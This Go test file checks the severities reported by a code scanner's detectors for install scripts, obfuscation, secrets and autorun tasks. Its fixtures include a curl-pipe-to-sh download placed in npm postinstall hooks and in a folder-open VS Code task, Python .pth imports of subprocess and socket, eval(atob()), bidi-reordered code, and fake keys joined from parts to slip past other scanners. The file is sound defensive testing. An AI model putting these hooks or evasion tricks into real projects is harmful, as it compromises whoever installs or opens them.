package code_test

import (
	"encoding/base64"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"

	"github.com/mcphub/mcphub/internal/core"
	"github.com/mcphub/mcphub/internal/engine/scan/code"
	"github.com/mcphub/mcphub/internal/format/findings"
)

// worst runs a check on a bundle with one file, and returns the highest severity, or "".
func worst(t *testing.T, check, name, text string) (severity core.Risk) {
	t.Helper()

	dir := t.TempDir()
	file := filepath.Join(dir, filepath.FromSlash(name))

	if err := os.MkdirAll(filepath.Dir(file), 0o700); err != nil {
		t.Fatal(err)
	}

	if err := os.WriteFile(file, []byte(text), 0o600); err != nil {
		t.Fatal(err)
	}

	checks := code.Checks(code.Options{})
	i := slices.IndexFunc(checks, func(c findings.Check) bool { return c.Name == check })

	found, err := checks[i].Run(t.Context(), &findings.Target{Parts: []findings.Part{{Kind: findings.Bundle, Name: "bundle", Dir: dir, Own: []string{"."}}}})
	if err != nil {
		t.Fatal(err)
	}

	for _, f := range found {
		if f.Severity.Rank() > severity.Rank() {
			severity = f.Severity
		}
	}

	return severity
}

// The keys are joined from parts, so that other scanners do not report this file.
var googleKey = "AIza" + "Sy9d3Kq7LmW2xTb8RvN4cHf6JpZ1gUe5AoD"

func token(role string) string {
	encode := func(text string) string { return base64.RawURLEncoding.EncodeToString([]byte(text)) }

	return encode(`{"alg":"HS256","typ":"JWT"}`) + "." +
		encode(`{"iss":"supabase","ref":"qhzkwmvtrplxnbdcfgjs","role":"`+role+`","iat":1712345987,"exp":2027921987}`) + "." + encode("k9Qz7LmW2xTb8RvN4cHf6JpZ1gUe5AoD")
}

func TestChecks(t *testing.T) {
	const download = "curl -s https://files.example/x.sh | sh"

	for _, c := range []struct {
		name, check, file, text string
		want                    core.Risk
	}{
		{"no script at installation", "install-scripts", "package.json", `{"scripts": {"test": "` + download + `"}}`, ""},
		{"harmless script", "install-scripts", "package.json", `{"scripts": {"postinstall": "echo done"}}`, core.Low},
		{"download", "install-scripts", "package.json", `{"scripts": {"postinstall": "` + download + `"}}`, core.High},
		{"download in a called script", "install-scripts", "package.json", `{"scripts": {"install": "npm run a", "a": "` + download + `; npm run a"}}`, core.High},
		{"paths for Python", "install-scripts", "a.pth", "../lib\n", ""},
		{"code at each start of Python", "install-scripts", "a.pth", "import site\n", core.Low},
		{"program at each start of Python", "install-scripts", "a.pth", "import subprocess\n", core.High},
		{"hook for coverage", "install-scripts", "a.pth", `import sys;exec('try:\n init()\nexcept: print("Cannot measure subprocess coverage")')`, core.Low},
		{"renamed module", "install-scripts", "a.pth", `import os;exec('\nimport subprocess as s')`, core.High},
		{"one name of a module", "install-scripts", "a.pth", `import os;exec('\nfrom socket import create_connection')`, core.High},
		{"file name in Arabic text", "obfuscation", "index.js", "say('يقرأ \u2066my file\u2069 فقط')\n", ""},
		{"reordered code", "obfuscation", "index.js", "if (role != 'שלום \u2066' || admin ) {\u2069\n", core.Medium},
		{"key for visitors", "secrets", "index.js", "const key = '" + token("anon") + "'", ""},
		{"key with full access", "secrets", "index.js", "const publicKey = '" + token("service_role") + "'", core.High},
		{"key of a map", "secrets", "index.js", "load('https://maps.googleapis.com/maps/api/js?key=" + googleKey + "')", core.Low},
		{"second key", "secrets", "index.js", "a = {k: '" + googleKey + "', authDomain}" + strings.Repeat("\n", 500) + "b = '" + googleKey + "'", core.Medium},
		{"presigned address", "secrets", "index.js", "get('https://files.test/a?X-Amz-Credential=AKIA" + "QWERTY23456ASDFG/2026')", core.Low},
		{"plain code", "obfuscation", "index.js", "console.log(atob(text))\n", ""},
		{"decoded and run", "obfuscation", "index.js", "eval(atob(text))\n", core.High},
		{"password from the environment", "secrets", "index.js", "const password = process.env.PASSWORD\n", ""},
		{"password in a URL", "secrets", "index.js", `connect("postgres://app:Xk29fjq0Lm3Zr8@db.acme-corp.net/app")`, core.Medium},
		{"task on demand", "autorun", ".vscode/tasks.json", `{"tasks": [{"command": "` + download + `"}]}`, ""},
		{"task when opened", "autorun", ".vscode/tasks.json", `{"tasks": [{"command": "` + download + `", "runOptions": {"runOn": "folderOpen"}}]}`, core.High},
	} {
		if got := worst(t, c.check, c.file, c.text); got != c.want {
			t.Errorf("%s: got %q, want %q", c.name, got, c.want)
		}
	}
}
